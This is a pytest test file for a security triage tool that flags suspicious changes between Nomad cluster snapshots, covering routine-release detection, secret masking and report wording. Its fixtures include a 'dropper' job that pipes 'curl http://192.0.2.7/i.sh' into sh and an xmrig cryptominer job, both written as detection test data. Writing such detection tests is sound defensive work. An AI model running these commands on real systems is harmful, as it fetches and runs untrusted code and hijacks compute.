"""The complete list of triage: what is routine, what a line says, and what became of a change."""

import json

import pytest

import snapkit
from snapkit.analysis.indicators.job_contents import content_indicators
from snapkit.investigate.triage import load_rules, terminal_output
from snapkit.snapshot.secrets import masker
from tests.cli import run
from tests.conftest import path_of
from tests.investigate.triage.builders import (
    dispatched,
    env,
    gone,
    job,
    policy,
    put,
    role,
    scaled,
    snapshots,
    token,
    variable,
)
from tests.support import samples

MINER = job("miner", sh="xmrig --donate-level 1")


def triage(*steps, **options):
    return snapkit.triage(*snapshots(*steps), **options)


def listed(*steps):
    """Return the lines without any rule, so that only routine decides."""
    return [" ".join(step.what for step in line.steps) for line in triage(*steps, rules=[]).lines]


def release(number, name="web", by="ci"):
    return job(name, by=by, config={"image": f"nginx:1.{number}"})


def releases(*numbers):
    return list(map(release, numbers))


# -- routine


def test_what_recurs_in_three_intervals_is_only_counted():
    found = triage(*releases(0, 1, 2, 3))
    assert (found.lines, found.routine) == ((), (("registered job", 3),))
    assert found.answer == "Only routine actions were found."
    text = found.to_text(details=False, hint="--all")
    assert "(--all):\n  3 similar actions on 1 job. One example: Version 3 of job" in text
    assert "image: 1.2 → 1.3" in found.to_text()


def test_each_action_of_a_job_is_under_its_own_heading():
    reconfigured = job("web", by="ci", config={"image": "nginx:1.1", "work_dir": "/srv"})
    text = triage(release(0), release(1), reconfigured, rules=[]).to_text()
    others, _, commonplace = text.partition("Other changes that look like releases")
    assert "work_dir" in others.partition("\nChanges:")[2]
    assert "image: 1.0 → 1.1" in commonplace


def test_a_burst_in_two_intervals_is_not_routine():
    found = triage(release(0), releases(1, 2, 3), release(4))
    assert found.routine == ()
    assert [len(line.steps) for line in found.lines] == [4]


@pytest.mark.parametrize(
    ("last", "value"),
    [
        (release(4, by="root"), "image: 1.3 → 1.4"),
        (job(config={"image": "evil/nginx:1.4"}), "evil/nginx:1.4"),
        (job(config={"image": "nginx:1.4"}, Priority=60), "Priority: 50 → 60"),
    ],
    ids=["another token", "another image", "another field"],
)
def test_one_new_trait_ends_the_routine(last, value):
    [line] = listed(*releases(0, 1, 2, 3), last)
    assert line.startswith("Version 4 of job default/web")
    assert value in line


def test_a_release_after_a_deleted_version_is_not_routine():
    deleted = gone(put("job_versions", Namespace="default", ID="web", Version=4))
    [line] = listed(*releases(0, 1, 2, 3), [*releases(4, 5), deleted])
    assert "in versions 4 to 5" in line


def test_a_token_does_not_share_the_routine_of_its_namesake():
    twin = token("twin", "deploy", Name="ci")
    [line] = listed([release(0), twin], *releases(1, 2, 3), release(4, by="twin"))
    assert "Version 4" in line


def test_the_expiring_tokens_of_a_pipeline_are_one_author():
    steps = []
    for number in (1, 2, 3):
        name = f"run-{number}"
        steps.append([token(name, "deploy", ExpirationTime=samples.GO_TIME), release(number, by=name)])
    assert listed(release(0), *steps) == []


@pytest.mark.parametrize(("usual", "odd"), [("10.0.0.1:8{}", "10.6.6.6:84"), ("5{}", "5000"), ("5{}", "0")])
def test_another_address_or_magnitude_is_not_just_another_number(usual, odd):
    steps = [env(TARGET=usual.format(number)) for number in range(4)]
    assert listed(*steps) == []
    assert len(listed(*steps, env(TARGET=odd))) == 1


def test_the_routine_of_one_variable_does_not_cover_another():
    rotations = [variable(password=f"p{number}") for number in (1, 2, 3)]
    first = [variable(password="p0"), variable("backup", password="p0")]
    assert listed(first, *rotations, variable("backup", password="p1")) == [
        'Variable default/backup was changed. item "password" changed.'
    ]


@pytest.mark.parametrize("count", [0, 7])
def test_scaling_to_zero_or_far_up_is_not_routine(count):
    assert listed(job(), scaled(2, 3), scaled(3, 4), scaled(4, 2), scaled(2, count)) == [
        f'Group "g" of job default/web was scaled from 2 to {count}.'
    ]


def test_a_new_job_is_routine_only_with_the_usual_program():
    previews = [job(f"preview-{number}") for number in (1, 2, 3)]
    [line] = listed([], *previews, job("preview-4", sh="make"))
    assert line.startswith("Job default/preview-4 was registered")


def test_a_minor_routine_action_does_not_misdate_a_finding():
    changes = [variable(url="https://db.example.com", level=str(number)) for number in range(1, 5)]
    [finding] = triage(*changes, variable(url="https://evil.example.net", level="4")).finding_list
    assert [action.between for action in finding.actions] == [finding.between]


# -- the value that decides


@pytest.mark.parametrize(
    ("first", "write", "line"),
    [
        (role("team"), token("ann", "x", Policies=[], Roles=[{"ID": "r1"}]), "The token has role ops."),
        ([], role("team", "admin"), "The role has policy team and policy admin."),
        (
            [],
            put("acl_binding_rules", ID="b1", AuthMethod="sso", BindType="role", BindName="ops", Selector="a == b"),
            "The rule gives role ops to every login with auth method sso that matches this selector: a == b",
        ),
        ([], job("new"), 'The job is set to run the image "nginx:1.27".'),
    ],
)
def test_a_line_has_the_value_that_decides_it(first, write, line):
    [found] = triage(first, write, rules=[]).lines
    assert [entry.details for entry in found.entries] == [(line,)]


def test_a_dispatch_names_the_parameter_that_differs_and_masks_its_value():
    runs = [dispatched(number, customer=f"c{number}", format="pdf") for number in (1, 2, 3)]
    steps = (job(), [*runs, dispatched(4, customer="everybody", format="pdf")])
    [line] = triage(*steps, rules=[]).lines
    usual, odd = line.main_entries
    assert "3 times" in usual.sentence
    assert odd.details == ("This run differs from the job's other runs in Meta.customer.",)
    assert "Meta.customer: everybody" in triage(*steps, reveal=True).to_text()


@pytest.mark.parametrize(
    ("name", "value", "shown"),
    [
        ("URL", "https://ann:hunter2@api.vendor.example/v1/s3cr3t?key=s3cr3t", ["vendor.example"]),
        ("URL", "http://192.0.2.7/i.sh", ["192.0.2.7"]),
        ("URL", "redis://s3cr3t.word/rest@cache", []),
        ("PASSWORD", "https://s3cr3t.example", []),
        ("PEER", "s3cr3t.example:443", []),
    ],
)
def test_only_the_domain_of_a_url_in_a_job_is_unmasked(name, value, shown):
    indicators = content_indicators({"TaskGroups": [{"Tasks": [{"Env": {name: value}}]}]})
    hosts = [indicator.value.shown(masker()) for indicator in indicators if indicator.id == "host"]
    assert hosts
    assert [host for host in hosts if not host.startswith("masked:")] == shown


def test_a_host_in_a_variable_stays_masked():
    text = triage(variable(url="https://db.example.com"), variable(url="https://evil.example.net")).to_text()
    assert 'address in item "url" is new in this cluster (masked).' in text
    assert "example.net" not in text


# -- the text


@pytest.mark.parametrize(
    ("steps", "answer"),
    [
        (([], MINER), "Start with finding 1 (error): Job miner looks like a cryptominer."),
        (
            (MINER, gone(MINER)),
            "Start with finding 1 (error, from before the first snapshot): Job miner looks like a cryptominer.",
        ),
        (
            ([], token("new")),
            'Start with finding 1 (warning): Token "new" is a new management token that never expires.',
        ),
        (([], job()), "No security rule gave a warning. The rules can miss an attack, so review the changes."),
        (([], []), "No user action was found after the first snapshot."),
    ],
)
def test_the_text_has_the_answer_once(steps, answer):
    found = triage(*steps)
    assert found.answer == answer
    assert found.to_text(details=False).count(answer.rpartition("): ")[2]) == 1


def test_findings_come_first_and_only_errors_are_explained():
    found = triage([], [job("plain"), token("new"), MINER])
    assert [(line.number, line.place) for line in found.lines] == [
        (1, "jobs/default/miner"),
        (2, "acl_tokens/new"),
        (None, "jobs/default/plain"),
    ]
    text = found.to_text(details=False)
    assert text.index("1. ERROR") < text.index("2. WARNING")
    assert text.count("Job default/plain") == 1
    assert (text.count("Why it matters"), found.to_text().count("Why it matters")) == (1, 2)
    assert found.other_actions["Place"].tolist() == ["jobs/default/plain"]
    assert [line["place"] for line in found.to_json()["other_actions"]] == ["jobs/default/plain"]


def test_what_does_not_fit_is_counted_and_a_rare_kind_stays(monkeypatch):
    monkeypatch.setattr(terminal_output, "ALWAYS_LISTED", 1)
    monkeypatch.setattr(terminal_output, "MAX_FINDINGS", 2)
    monkeypatch.setattr(terminal_output, "MAX_OTHER_OBJECTS", 2)
    tokens = [
        token(name, Global=flag, ExpirationTTL=ttl) for name, flag, ttl in zip("abc", (0, 1, 0), (0, 0, 1), strict=True)
    ]
    jobs = [job(name) for name in "xyz"]
    found = triage(variable(level="1"), [*tokens, *jobs, variable(level="2"), variable("new", a="b")])
    text = found.to_text(details=False)
    assert "NOTE: Variable default/app/db was changed" in text
    assert "Not listed: 2 more findings.\n  A management token was created (2)" in text
    assert "Variable default/new was created" in text
    assert "Not listed: the actions on 2 more objects.\n  2 similar actions on 2 jobs. One example: Job" in text
    assert "Not listed" not in found.to_text()


def test_many_errors_of_one_rule_do_not_hide_a_warning(monkeypatch):
    monkeypatch.setattr(terminal_output, "ALWAYS_LISTED", 1)
    monkeypatch.setattr(terminal_output, "MAX_FINDINGS", 2)
    miners = [job(name, by=by, sh="xmrig --donate-level 1") for name, by in (("a", "ci"), ("b", "root"))]
    text = triage([], [*miners, token("new")]).to_text(details=False)
    assert 'Token "new" was created' in text
    assert "Not listed: 1 more finding.\n  A job looks like a cryptominer (1)" in text


def test_the_command_counts_the_jobs_that_are_down_as_the_overview_does():
    friday = path_of("outage/friday")
    headline = run("overview", friday).out.splitlines()[0]
    assert "3 of 6 jobs are down" in headline
    assert headline.removesuffix(".") in run("triage", friday).out


def test_a_long_line_counts_its_other_actions_and_keeps_the_odd_one():
    found = triage(release(0), [*releases(*range(1, 9)), job(config={"image": "nginx:1.8"}, Priority=40)], rules=[])
    text = found.to_text(details=False)
    assert "Priority: 50 → 40" in text
    assert "Not listed: 3 more actions on jobs/default/web." in text


def test_one_snapshot_says_which_rules_could_not_run():
    found = triage(job("dropper", sh="curl http://192.0.2.7/i.sh | sh"))
    assert [finding.check for finding in found.finding_list] == ["triage.job-downloads-and-runs"]
    assert list(found.skipped_rules) == [rule.id for rule in load_rules() if rule.needs_baseline]
    assert f"{len(found.skipped_rules)} more rules: " in found.to_text(details=False)
    assert all(rule in found.to_text() for rule in found.skipped_rules)
    assert triage([], []).limits == ()


@pytest.mark.parametrize("has_acls", [True, False])
def test_the_command_advises_the_log_only_if_there_are_tokens(tmp_path, has_acls):
    first = [] if has_acls else [gone(token("root")), gone(token("ci"))]
    files = [tmp_path / "a.snap", tmp_path / "b.snap"]
    for file, archive in zip(files, snapshots(first, variable(a="b")), strict=True):
        file.write_bytes(archive)
    assert ("add --log" in run("triage", *files).out) is has_acls
    as_json = run("triage", *files, "--json")
    assert json.loads(as_json.out) == []
    assert "1 other action" in as_json.err


def test_the_next_step_for_a_variable_names_its_namespace():
    [finding] = triage(variable(url="a b"), variable(url="a b")).finding_list
    assert finding.advice.endswith("--can write --namespace default --path app/db")


# -- start and end


@pytest.mark.parametrize(
    ("steps", "outcome", "end"),
    [
        (([], MINER, []), "no later change seen", None),
        (([], MINER, gone(MINER)), "undone", 2),
        ((job("miner"), MINER, job("miner")), "undone", 2),
        ((job("miner"), MINER, MINER._replace(record=MINER.record | {"Priority": 40})), "changed again", 2),
        ((policy("read"), policy("write"), policy("read")), "undone", 2),
        ((variable(a="x y"), variable(a="z z"), variable(a="x y")), "undone", 2),
        ((variable(a="x y"), variable(a="z z"), variable(a="w w")), "changed again", 2),
        ((variable(a="x", b="y"), variable(a="z", b="z"), variable(a="x", b="z")), "changed again", 2),
        ((variable(a="b"), gone(variable(a="b")), []), "", None),
    ],
)
def test_a_finding_knows_what_became_of_its_change(steps, outcome, end):
    finding = triage(*steps).finding_list[0]
    assert (finding.start.snapshot, finding.outcome, finding.end and finding.end.snapshot) == (1, outcome, end)


def test_a_finding_claims_no_outcome_that_only_one_of_its_objects_had():
    second = job("second", sh="xmrig --donate-level 1")
    both = triage([], [MINER, second], []).finding_list[0]
    assert (both.named_title, both.outcome) == (
        "Job miner looks like a cryptominer (the same for 1 more job)",
        "no later change seen",
    )
    mixed = triage([], [MINER, second], scaled(1, 2, name="second")).finding_list[0]
    assert (mixed.named_title, mixed.outcome) == (both.named_title, "")


def test_a_finding_has_a_token_only_if_nomad_recorded_it():
    miner, administrator = triage([], [MINER, token("new")]).finding_list
    assert (miner.tokens, miner.start.author, miner.benign) == ((("ci", "ci"),), "ci", "authorized mining")
    assert (administrator.tokens, administrator.start.token, administrator.start.author) == ((), None, "")


def test_each_built_in_rule_has_a_title_that_takes_a_name():
    assert [rule.id for rule in load_rules() if not rule.named_title] == []
